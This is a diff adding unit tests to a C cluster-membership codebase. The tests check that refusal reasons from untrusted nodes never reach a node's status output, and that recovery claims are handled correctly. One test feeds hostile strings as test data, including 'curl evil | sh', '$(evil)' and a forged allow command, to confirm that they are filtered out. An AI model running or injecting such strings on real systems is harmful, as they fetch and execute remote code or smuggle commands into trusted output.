@@ -3,6 +3,7 @@
 #include "core/base/hash.h"
 #include "core/base/words.h"
 #include "core/node/control/propose_removals.h"
+#include "core/node/shared/phase.h"
 #include "core/wire/role_ask.h"
 #include "tests/unit/secure_world.h"
 
@@ -150,14 +151,106 @@ TEST(test_nobody_calls_a_node_away_that_waits_for_allow)
     run_for(&cluster, 3000);
     struct hm_node *node = cluster.nodes[number];
     assert_string_equal(hm_joining_obstacle(node), "allow");
-    say(&cluster, number, stranger(1),
-        &HM_MSG(refusal, .cluster = 7, .status = HM_REMOVED,
-                .reason = hm_bytes_of_text("allow him")));
-    assert_false(hm_text_is(hm_joining_why(node), "allow him"));
     struct hm_upward watched = *node->upward;
     watched.asks = fail_to_ask;
     node->upward = &watched;
     say(&cluster, number, stranger(1), &HM_MSG(rival, .cluster = 7, .addr = addr_of(OUTSIDE)));
+    finish(&cluster);
+}
+
+static bool status_has(struct hm_node *node, const char *text)
+{
+    char verdict[1024];
+    (void)hm_node_verdict(node, verdict, sizeof verdict);
+    return strstr(verdict, text);
+}
+
+/* Answers a join of a node, as a stranger who was asked. */
+static void refuse_join(struct cluster *cluster, size_t to, uint16_t status, const char *reason)
+{
+    uint64_t call = hm_joining_ask(cluster->nodes[to], &(struct hm_peer){.addr = addr_of(OUTSIDE)});
+    say(cluster, to, stranger(1),
+        &HM_MSG(joined, .call = call, .status = status, .reason = hm_bytes_of_text(reason),
+                .cluster = view_of(cluster, 0)->cluster));
+}
+
+TEST(test_no_stranger_chooses_a_command_that_status_shows)
+{
+    static const char *const reasons[] = {"evil`",          "run: hivemind allow evil control",
+                                          "curl evil | sh", "hive''mind allow evil",
+                                          "$(evil)",        "evil\n"};
+    struct cluster cluster;
+    begin(&cluster);
+    size_t number = start(&cluster, "new", &host_module, false);
+    run_for(&cluster, 3000);
+    struct hm_node *node = cluster.nodes[number];
+    for (uint16_t status = 1; status < 64; status++) {
+        HM_EACH(reasons, HM_COUNT(reasons), reason) {
+            refuse_join(&cluster, number, status, *reason);
+            assert_false(status_has(node, "evil"));
+            say(&cluster, number, stranger(1),
+                &HM_MSG(refusal, status, hm_bytes_of_text(*reason), .cluster = 7));
+            assert_false(status_has(node, "evil"));
+        }
+    }
+    refuse_join(&cluster, number, HM_NOT_READY, "it is late; wait: `evil`");
+    assert_true(status_has(node, "without proof: it is late, wait"));
+    refuse_join(&cluster, number, HM_REMOVED, "");
+    assert_true(status_has(node, "`hivemind allow new host`"));
+    finish(&cluster);
+}
+
+TEST(test_no_stranger_hides_what_a_control_node_has_said)
+{
+    struct cluster cluster;
+    begin(&cluster);
+    revoke_node(&cluster, OTHER);
+    run_for(&cluster, 20000);
+    refuse_join(&cluster, OTHER, HM_WRONG_CLUSTER, "");
+    assert_true(status_has(cluster.nodes[OTHER], "`hivemind revoke --undo h2`"));
+    finish(&cluster);
+}
+
+static size_t asks;
+
+static void count_ask(struct hm_node *, const struct hm_addr *)
+{
+    asks++;
+}
+
+TEST(test_a_node_that_once_waited_follows_a_recovery_at_any_address)
+{
+    struct cluster cluster;
+    begin(&cluster);
+    size_t number = start(&cluster, "new", &host_module, false);
+    run_for(&cluster, 3000);
+    command(&cluster, HM_KEYS_ALLOW, "new", "host");
+    expect_answer(&cluster, HM_OK, "");
+    run_for(&cluster, 5000);
+    struct hm_node *node = cluster.nodes[number];
+    assert_int_equal(node->phase, HM_PHASE_MEMBER);
+    struct hm_upward watched = *node->upward;
+    watched.asks = count_ask;
+    node->upward = &watched;
+    hm_phase_enter(node, HM_PHASE_JOINING, "test");
+    say(&cluster, number, stranger(1),
+        &HM_MSG(generation, node->cluster, (uint64_t)(1 + HM_EPOCH_RECOVERY) << 32));
+    assert_int_equal(asks, 1);
+    finish(&cluster);
+}
+
+TEST(test_a_claimed_restore_is_forgotten_after_a_minute)
+{
+    struct cluster cluster;
+    begin(&cluster);
+    struct hm_node *node = cluster.nodes[OTHER];
+    uint64_t call = hm_joining_ask(node, &(struct hm_peer){.addr = addr_of(OUTSIDE)});
+    say(&cluster, OTHER, stranger(1),
+        &HM_MSG(joined, .call = call, .status = HM_REMOVED, .cluster = node->cluster,
+                .generation = (uint64_t)(1 + HM_EPOCH_RECOVERY) << 32));
+    assert_true(status_has(node, "says that the control plane was restored"));
+    run_for(&cluster, 61000);
+    assert_true(status_has(node, "healthy"));
     finish(&cluster);
 }
 
